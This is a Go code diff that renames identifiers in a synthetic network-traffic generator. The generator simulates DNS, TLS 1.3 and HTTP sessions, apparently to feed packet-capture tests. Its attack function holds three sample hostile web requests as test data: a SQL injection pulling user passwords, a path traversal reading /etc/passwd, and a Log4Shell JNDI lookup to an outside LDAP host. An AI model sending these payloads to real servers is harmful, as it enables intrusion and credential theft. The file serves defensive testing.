@@ -23,54 +23,54 @@ const (
 	browser     = "Mozilla/5.0 (Windows NT 10.0; Win64; x64) AppleWebKit/537.36 (KHTML, like Gecko) Chrome/126.0.0.0 Safari/537.36"
 )
 
-// office makes sessions.
-type office struct {
+// generator makes sessions.
+type generator struct {
 	r        *rand.Rand
 	noise    *rand.ChaCha8
 	site     *rand.Zipf
 	sessions int
 }
 
-func newOffice(seed uint64) *office {
+func newGenerator(seed uint64) *generator {
 	var key [32]byte
 	binary.LittleEndian.PutUint64(key[:], seed)
 	r := rand.New(rand.NewPCG(seed, 0))
-	return &office{r: r, noise: rand.NewChaCha8(key), site: rand.NewZipf(r, 1.1, 5, sites-1)}
+	return &generator{r: r, noise: rand.NewChaCha8(key), site: rand.NewZipf(r, 1.1, 5, sites-1)}
 }
 
 // session returns the frames of the next session, in order.
-func (o *office) session(at time.Time) []source.Frame {
+func (g *generator) session(at time.Time) []source.Frame {
 	c := &packettest.Capture{Now: at, Step: 200 * time.Microsecond}
-	o.sessions++
-	if o.sessions%attackEvery == 1 {
-		o.attack(c)
+	g.sessions++
+	if g.sessions%attackEvery == 1 {
+		g.attack(c)
 		return c.Frames
 	}
-	host, site := o.r.IntN(clients), o.site.Uint64()
+	host, site := g.r.IntN(clients), g.site.Uint64()
 	client := netip.AddrFrom4([4]byte{10, 20, byte(host / 250), byte(1 + host%250)})
 	server := netip.AddrFrom4([4]byte{198, 18, byte(site / 250), byte(1 + site%250)}) // RFC 2544's range for benchmarks
 	name := fmt.Sprintf("%s.site%d.example.com", []string{"www", "static", "api", "video"}[site%4], site)
-	o.resolve(c, client, name, server)
-	if o.r.IntN(10) == 0 {
-		o.page(c.TCP(o.port(client), netip.AddrPortFrom(server, 80)), name, fmt.Sprintf("/news/%d.html", o.r.IntN(10_000)), browser)
+	g.resolve(c, client, name, server)
+	if g.r.IntN(10) == 0 {
+		g.httpSession(c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 80)), name, fmt.Sprintf("/news/%d.html", g.r.IntN(10_000)), browser)
 	} else {
-		o.tls(c, c.TCP(o.port(client), netip.AddrPortFrom(server, 443)), name)
+		g.tlsSession(c, c.TCP(g.ephemeralPort(client), netip.AddrPortFrom(server, 443)), name)
 	}
 	return c.Frames
 }
 
-func (o *office) port(a netip.Addr) netip.AddrPort {
-	return netip.AddrPortFrom(a, uint16(49152+o.r.IntN(16384)))
+func (g *generator) ephemeralPort(a netip.Addr) netip.AddrPort {
+	return netip.AddrPortFrom(a, uint16(49152+g.r.IntN(16384)))
 }
 
-func (o *office) random(n int) []byte {
+func (g *generator) randomBytes(n int) []byte {
 	b := make([]byte, n)
-	_, _ = o.noise.Read(b) // never fails
+	_, _ = g.noise.Read(b) // never fails
 	return b
 }
 
-func (o *office) resolve(c *packettest.Capture, client netip.Addr, name string, address netip.Addr) {
-	from, resolver, id := o.port(client), netip.MustParseAddrPort("10.20.255.53:53"), o.random(2)
+func (g *generator) resolve(c *packettest.Capture, client netip.Addr, name string, address netip.Addr) {
+	from, resolver, id := g.ephemeralPort(client), netip.MustParseAddrPort("10.20.255.53:53"), g.randomBytes(2)
 	var question []byte
 	for label := range strings.SplitSeq(name, ".") {
 		question = append(append(question, byte(len(label))), label...)
@@ -87,51 +87,51 @@ func send(v *packettest.Conversation, dir packet.Direction, data []byte) {
 	}
 }
 
-// sized puts the length of some bytes in front of them, in two bytes.
-func sized(parts ...[]byte) []byte {
+// lengthPrefixed puts the length of some bytes in front of them, in two bytes.
+func lengthPrefixed(parts ...[]byte) []byte {
 	body := slices.Concat(parts...)
 	return append(binary.BigEndian.AppendUint16(nil, uint16(len(body))), body...)
 }
 
 // hello returns a handshake record of TLS 1.3: a ClientHello (1) or a ServerHello (2).
-func (o *office) hello(kind byte, suites []byte, extensions ...[]byte) []byte {
-	body := sized([]byte{3, 3}, o.random(32), []byte{32}, o.random(32), suites, sized(extensions...))
-	return append([]byte{22, 3, 3}, sized([]byte{kind, 0}, body)...)
+func (g *generator) hello(kind byte, suites []byte, extensions ...[]byte) []byte {
+	body := lengthPrefixed([]byte{3, 3}, g.randomBytes(32), []byte{32}, g.randomBytes(32), suites, lengthPrefixed(extensions...))
+	return append([]byte{22, 3, 3}, lengthPrefixed([]byte{kind, 0}, body)...)
 }
 
-// encrypted returns records of application data with so many bytes in them.
-func (o *office) encrypted(n int) (records []byte) {
+// appDataRecords returns records of application data with so many bytes in them.
+func (g *generator) appDataRecords(n int) (records []byte) {
 	for ; n > 0; n -= recordBytes {
 		size := min(n, recordBytes)
-		records = append(binary.BigEndian.AppendUint16(append(records, 23, 3, 3), uint16(size)), o.random(size)...)
+		records = append(binary.BigEndian.AppendUint16(append(records, 23, 3, 3), uint16(size)), g.randomBytes(size)...)
 	}
 	return records
 }
 
-// tls sends a few requests, seconds apart. The sizes of responses are log-normal: 6 KB in the median, and at most 20 MB.
-func (o *office) tls(c *packettest.Capture, v *packettest.Conversation, name string) {
-	extension := func(kind byte, body ...[]byte) []byte { return append([]byte{0, kind}, sized(body...)...) }
+// tlsSession sends a few requests, seconds apart. The sizes of responses are log-normal: 6 KB in the median, and at most 20 MB.
+func (g *generator) tlsSession(c *packettest.Capture, v *packettest.Conversation, name string) {
+	extension := func(kind byte, body ...[]byte) []byte { return append([]byte{0, kind}, lengthPrefixed(body...)...) }
 	x25519, changeCipher := []byte{0, 29}, []byte{20, 3, 3, 0, 1, 1}
 	v.Handshake()
-	send(v, packet.ToServer, o.hello(1, append(sized([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
-		extension(0, sized([]byte{0}, sized([]byte(name)))), extension(10, sized(x25519, []byte{0, 23})), extension(13, sized([]byte{4, 3, 8, 4, 4, 1})),
-		extension(16, sized([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}), extension(51, sized(x25519, sized(o.random(32))))))
+	send(v, packet.ToServer, g.hello(1, append(lengthPrefixed([]byte{0x13, 1, 0x13, 2, 0x13, 3, 0xc0, 0x2b, 0xc0, 0x2f}), 1, 0),
+		extension(0, lengthPrefixed([]byte{0}, lengthPrefixed([]byte(name)))), extension(10, lengthPrefixed(x25519, []byte{0, 23})), extension(13, lengthPrefixed([]byte{4, 3, 8, 4, 4, 1})),
+		extension(16, lengthPrefixed([]byte("\x02h2\x08http/1.1"))), extension(43, []byte{4, 3, 4, 3, 3}), extension(51, lengthPrefixed(x25519, lengthPrefixed(g.randomBytes(32))))))
 	send(v, packet.ToClient, slices.Concat(
-		o.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}), extension(51, x25519, sized(o.random(32)))), changeCipher, o.encrypted(4000)))
-	send(v, packet.ToServer, append(changeCipher, o.encrypted(53)...))
-	for range 1 + o.r.IntN(6) {
-		send(v, packet.ToServer, o.encrypted(200+o.r.IntN(800)))
-		send(v, packet.ToClient, o.encrypted(100+int(min(6000*math.Exp(2*o.r.NormFloat64()), 20e6))))
-		c.Now = c.Now.Add(time.Duration(o.r.Int64N(int64(10 * time.Second))))
+		g.hello(2, []byte{0x13, 1, 0}, extension(43, []byte{3, 4}), extension(51, x25519, lengthPrefixed(g.randomBytes(32)))), changeCipher, g.appDataRecords(4000)))
+	send(v, packet.ToServer, append(changeCipher, g.appDataRecords(53)...))
+	for range 1 + g.r.IntN(6) {
+		send(v, packet.ToServer, g.appDataRecords(200+g.r.IntN(800)))
+		send(v, packet.ToClient, g.appDataRecords(100+int(min(6000*math.Exp(2*g.r.NormFloat64()), 20e6))))
+		c.Now = c.Now.Add(time.Duration(g.r.Int64N(int64(10 * time.Second))))
 	}
 	v.Close()
 }
 
-func (o *office) page(v *packettest.Conversation, host, target, agent string) {
+func (g *generator) httpSession(v *packettest.Conversation, host, target, agent string) {
 	var body strings.Builder
 	body.WriteString("<!DOCTYPE html><html><head><title>News</title></head><body><ul>\n")
-	for range 20 + o.r.IntN(400) {
-		fmt.Fprintf(&body, "<li><a href=\"/news/%d.html\">Notice %[1]d of the office</a></li>\n", o.r.IntN(10_000))
+	for range 20 + g.r.IntN(400) {
+		fmt.Fprintf(&body, "<li><a href=\"/news/%d.html\">Notice %[1]d of the office</a></li>\n", g.r.IntN(10_000))
 	}
 	body.WriteString("</ul></body></html>\n")
 	v.Handshake()
@@ -141,12 +141,12 @@ func (o *office) page(v *packettest.Conversation, host, target, agent string) {
 }
 
 // attack is a request from outside to the office's web server.
-func (o *office) attack(c *packettest.Capture) {
+func (g *generator) attack(c *packettest.Capture) {
 	attacks := []struct{ target, agent string }{
 		{"/item.php?id=1%20UNION%20SELECT%20name,password%20FROM%20users", "sqlmap/1.8"},
 		{"/download?file=../../../../etc/passwd", browser},
 		{"/", "${jndi:ldap://203.0.113.9/a}"},
 	}
-	a, from := attacks[o.sessions/attackEvery%len(attacks)], netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + o.r.IntN(250))})
-	o.page(c.TCP(o.port(from), netip.MustParseAddrPort("10.20.255.80:80")), "portal.example.com", a.target, a.agent)
+	a, from := attacks[g.sessions/attackEvery%len(attacks)], netip.AddrFrom4([4]byte{203, 0, 113, byte(1 + g.r.IntN(250))})
+	g.httpSession(c.TCP(g.ephemeralPort(from), netip.MustParseAddrPort("10.20.255.80:80")), "portal.example.com", a.target, a.agent)
 }
